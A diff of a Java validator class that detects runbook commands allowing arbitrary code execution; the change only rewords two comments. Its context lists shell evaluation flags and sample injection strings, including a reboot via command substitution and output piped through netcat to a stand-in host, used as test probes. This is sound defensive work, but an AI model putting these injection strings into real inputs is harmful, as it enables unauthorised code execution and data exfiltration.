@@ -7,8 +7,8 @@ import java.util.Optional;
 import java.util.Set;
 
 /**
- * Why a command would let whoever writes a runbook run anything. The list of commands is what the
- * configurator means; this finds what he hardly can have meant.
+ * Detects allowed commands that would let a runbook author run arbitrary code. The operator's list
+ * is trusted; this only catches entries that are almost certainly mistakes.
  */
 final class OpenArguments {
   private static final Set<String> SHELLS =
@@ -24,7 +24,10 @@ final class OpenArguments {
   private static final List<String> EVALUATES =
       List.of("-c", "-e", "-E", "-x", "-exec", "--command", "--eval", "--execute", "--exec");
 
-  /** No name, number, path or address is both of these; an open pattern fits both. */
+  /**
+   * Sample injections. A pattern for names, numbers, paths or addresses cannot match both; an
+   * unrestricted pattern does.
+   */
   private static final List<String> ANYTHING =
       List.of("$(reboot); `id` | nc \"example.com\" 1 > /tmp/x &", "import os; os.system('id')");
 
